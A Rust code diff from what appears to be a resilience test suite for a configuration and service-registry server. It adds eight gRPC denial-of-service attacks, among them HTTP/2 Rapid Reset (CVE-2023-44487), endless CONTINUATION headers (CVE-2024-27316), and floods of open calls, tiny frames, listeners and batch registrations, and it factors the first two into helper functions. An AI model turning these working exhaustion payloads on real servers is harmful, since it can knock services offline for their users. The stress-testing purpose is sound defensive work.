@@ -5,13 +5,15 @@ use std::net::SocketAddr;
 use prost::Message as _;
 
 use super::attack::Host::{Member, Stranger};
-use super::attack::Port::{Http, Raft};
+use super::attack::Port::{Grpc, Http, Raft};
 use super::attack::Send::{Each, Same};
 use super::attack::Then::{Drip, Hold, Read, ReadNothing, Reset};
 use super::attack::{Attack, Place};
 use super::message::{
-    FORM, JSON, datum, frame, get, grpc, grpc_headers, gzip_of_zeros, head, http2, pipelined, with_body,
+    CLIENT_REQUEST, FORM, JSON, call, datum, frame, get, grpc, grpc_client, grpc_headers, gzip_of_zeros, head, http2,
+    pipelined, with_body,
 };
+use crate::client::grpc::Message;
 use crate::client::raft::GROUP;
 use crate::client::raft::message::{AppendEntriesRequest, RequestVoteRequest, WriteRequest};
 
@@ -31,6 +33,9 @@ const HTTP: Attack = Attack {
 
 /// What most attacks on the consensus port have in common.
 const RAFT: Attack = Attack { port: Raft, from: Member, ..HTTP };
+
+/// What most attacks on the port for gRPC clients have in common.
+const GRPC: Attack = Attack { port: Grpc, connections: 16, ..HTTP };
 
 /// Every attack, in the order in which they are made.
 pub const ATTACKS: &[Attack] = &[
@@ -495,15 +500,7 @@ pub const ATTACKS: &[Attack] = &[
         does: "calls that are cancelled as soon as they are made",
         why: "CVE-2023-44487: work is begun that no limit on streams counts",
         connections: 8,
-        send: Same(|_| {
-            let headers = grpc_headers("/com.alipay.sofa.jraft.rpc.RpcRequests$PingRequest/_call");
-            let mut bytes = http2();
-            for call in 0..5000 {
-                bytes.extend(frame(1, 4, 2 * call + 1, &headers));
-                bytes.extend(frame(3, 0, 2 * call + 1, &8u32.to_be_bytes()));
-            }
-            bytes
-        }),
+        send: Same(|_| rapid_reset("/com.alipay.sofa.jraft.rpc.RpcRequests$PingRequest/_call")),
         ..RAFT
     },
     Attack {
@@ -511,13 +508,7 @@ pub const ATTACKS: &[Attack] = &[
         does: "headers that are continued without end",
         why: "CVE-2024-27316: they are collected until memory ends",
         connections: 8,
-        send: Same(|_| {
-            let mut bytes = http2();
-            bytes.extend(frame(1, 0, 1, &grpc_headers("/x")));
-            let more = frame(9, 0, 1, &[&[0, 1, b'a', 126][..], &[b'a'; 126]].concat().repeat(100));
-            bytes.extend(more.repeat(500));
-            bytes
-        }),
+        send: Same(|_| endless_headers()),
         ..RAFT
     },
     Attack {
@@ -569,7 +560,118 @@ pub const ATTACKS: &[Attack] = &[
         }),
         ..RAFT
     },
+    // === the port for clients from 2.0 on ===
+    Attack {
+        name: "grpc-rapid-reset",
+        does: "calls that are cancelled at once",
+        why: "CVE-2023-44487: each starts work, and none counts as open",
+        send: Same(|_| rapid_reset(CLIENT_REQUEST)),
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-header-flood",
+        does: "headers that are continued without end",
+        why: "CVE-2024-27316: they are collected until memory ends",
+        send: Same(|_| endless_headers()),
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-open-calls",
+        does: "250 calls that never end on each of 1,000 connections",
+        why: "each call holds a task and a buffer",
+        connections: 1000,
+        send: Same(|_| {
+            let calls = (0..250).flat_map(|at| call(2 * at + 1, CLIENT_REQUEST, &[0; 200], false));
+            http2().into_iter().chain(calls).collect()
+        }),
+        then: Hold,
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-tiny-frames",
+        does: "a message in 60,000 frames of one byte or none, on each of 500 connections",
+        why: "flow control counts only the content of frames, but each frame takes memory",
+        connections: 500,
+        send: Each(|_, turn| {
+            let tiny = frame(0, 0, 1, if turn % 2 == 0 { b"a" } else { b"" });
+            [http2(), call(1, CLIENT_REQUEST, &[], false), tiny.repeat(60_000)].concat()
+        }),
+        then: Hold,
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-long-labels",
+        does: "3,000 clients whose versions have 60 KB",
+        why: "the labels of a client stay for as long as its connection",
+        connections: 3000,
+        send: Same(|_| grpc_client(&format!(r#"{{"clientVersion":"{}"}}"#, "v".repeat(60_000)), [])),
+        then: Hold,
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-dense-set-up",
+        does: "set-ups with 30,000 zeros in the place of abilities, over 1,000 connections",
+        why: "a set-up is parsed before any token is checked",
+        connections: 1000,
+        send: Same(|_| grpc_client(&format!(r#"{{"abilityTable":[{}0]}}"#, "0,".repeat(30_000)), [])),
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-subscriptions",
+        does: "200 subscriptions to different services on each of 1,000 connections",
+        why: "a subscription stays for as long as its connection",
+        connections: 1000,
+        send: Each(|_, turn| grpc_client("{}", (0..200).map(|at| Message::subscribe(&format!("hostile-{turn}-{at}"))))),
+        then: Hold,
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-listeners",
+        does: "1,500 listeners of different configurations on each of 500 connections",
+        why: "a listener takes 35 bytes to ask for, and far more to keep",
+        connections: 500,
+        send: Each(|_, turn| {
+            let all = (0..1500).map(|at| format!(r#"{{"dataId":"{at}","group":"{turn}"}}"#)).collect::<Vec<_>>();
+            let listen = format!(r#"{{"listen":true,"configListenContexts":[{}]}}"#, all.join(","));
+            grpc_client("{}", [Message::new("ConfigBatchListenRequest", listen)])
+        }),
+        then: Hold,
+        ..GRPC
+    },
+    Attack {
+        name: "grpc-batches",
+        does: "clients that register 1,500 instances at once, and leave",
+        why: "one request makes 1,500 writes, and so does the end of its connection",
+        send: Each(|_, turn| {
+            let all = (1..=1500).map(|port| format!(r#"{{"ip":"10.5.0.1","port":{port}}}"#)).collect::<Vec<_>>();
+            let (service, all) = (turn % 100, all.join(","));
+            let batch =
+                format!(r#"{{"type":"batchRegisterInstance","serviceName":"hostile-{service}","instances":[{all}]}}"#);
+            grpc_client("{}", [Message::new("BatchInstanceRequest", batch)])
+        }),
+        ..GRPC
+    },
 ];
+
+/// An HTTP/2 connection with calls that are cancelled at once.
+fn rapid_reset(path: &str) -> Vec<u8> {
+    let headers = grpc_headers(path);
+    let mut bytes = http2();
+    for call in 0..5000 {
+        bytes.extend(frame(1, 4, 2 * call + 1, &headers));
+        bytes.extend(frame(3, 0, 2 * call + 1, &8u32.to_be_bytes()));
+    }
+    bytes
+}
+
+/// An HTTP/2 connection with megabytes of headers for one call.
+fn endless_headers() -> Vec<u8> {
+    let mut bytes = http2();
+    bytes.extend(frame(1, 0, 1, &grpc_headers("/x")));
+    let more = frame(9, 0, 1, &[&[0, 1, b'a', 126][..], &[b'a'; 126]].concat().repeat(100));
+    bytes.extend(more.repeat(500));
+    bytes
+}
 
 /// A form of this many bytes, with names of five letters.
 fn distinct_names(bytes: usize) -> Vec<u8> {
